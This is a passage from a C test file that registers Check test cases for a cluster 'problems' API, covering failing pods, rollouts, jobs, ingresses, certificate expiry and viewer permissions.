    rig_hang_up(&connection);
    ck_assert_uint_gt(turns_count, 20);
    ck_assert_uint_eq(items_count(), 102);
    ck_assert_ptr_nonnull(item("namespace/default/Truncated"));
    ck_assert_ptr_nonnull(item("namespace/shop/ingress/b/IngressDegraded"));
}
END_TEST

int main(void)
{
    Suite *suite = suite_create("api/problems");
    TCase *tcase = tcase_create("api");
    tcase_set_timeout(tcase, 60);
    tcase_add_checked_fixture(tcase, setup, teardown);
    tcase_add_test(tcase, a_healthy_cluster_has_no_problems);
    tcase_add_test(tcase, failing_pods_are_one_problem_of_their_workload);
    tcase_add_test(tcase, replicas_that_fit_nowhere_are_grouped_by_reason);
    tcase_add_test(tcase, the_name_of_a_compose_service_needs_no_pods);
    tcase_add_test(tcase, the_clients_of_a_workload_that_lost_its_node_follow_from_that_node);
    tcase_add_test(tcase, a_rollout_is_routine_until_it_is_an_outage);
    tcase_add_loop_test(tcase, a_slow_start_is_progressing_and_a_failed_one_is_not, 0,
                        ARRAY_LENGTH(starts));
    tcase_add_test(tcase, a_restarted_container_must_outlast_its_earlier_run);
    tcase_add_test(tcase, the_service_of_a_finished_job_has_no_problem);
    tcase_add_test(tcase, a_failed_job_is_a_problem);
    tcase_add_test(tcase, an_ingress_without_ready_pods_names_the_cause);
    tcase_add_loop_test(tcase, users_see_only_what_they_may_read, 0, ARRAY_LENGTH(viewers));
    tcase_add_test(tcase, a_scan_is_sliced_and_one_namespace_cannot_fill_it);
    tcase_add_loop_test(tcase, the_hint_of_a_pod_fits_its_cause, 0, ARRAY_LENGTH(causes));
    tcase_add_loop_test(tcase, the_hint_of_an_unschedulable_pod_fits_its_cause, 0,
                        ARRAY_LENGTH(vacancies));
    tcase_add_test(tcase, a_denial_that_quotes_a_tenant_shows_no_command);
    tcase_add_test(tcase, a_condition_that_quotes_a_container_shows_no_command);
    tcase_add_test(tcase, a_compose_service_is_changed_in_its_file);
    tcase_add_loop_test(tcase, a_running_pod_whose_config_is_gone_or_replaced_is_reported, 0,
                        ARRAY_LENGTH(references));
    tcase_add_test(tcase, a_pod_that_waited_for_its_secret_is_not_reported);
    tcase_add_test(tcase, a_running_pod_whose_volume_is_gone_or_replaced_is_reported);
    tcase_add_test(tcase, an_update_that_cannot_fetch_its_data_is_reported);
    tcase_add_test(tcase, the_pod_of_an_index_needs_only_its_own_volume);
    tcase_add_test(tcase, a_webhook_cannot_add_a_volume_per_index);
    tcase_add_test(tcase, a_restore_in_progress_is_shown);
    tcase_add_test(tcase, a_certificate_that_expires_soon_is_a_warning);
    tcase_add_test(tcase, a_credential_is_reported_before_it_expires);
    tcase_add_test(tcase, a_viewer_learns_nothing_about_secrets_or_nodes);
    suite_add_tcase(suite, tcase);
    SRunner *runner = srunner_create(suite);
    srunner_run_all(runner, CK_ENV);
    int failed = srunner_ntests_failed(runner);
    srunner_free(runner);
    return failed == 0 ? 0 : 1;
}
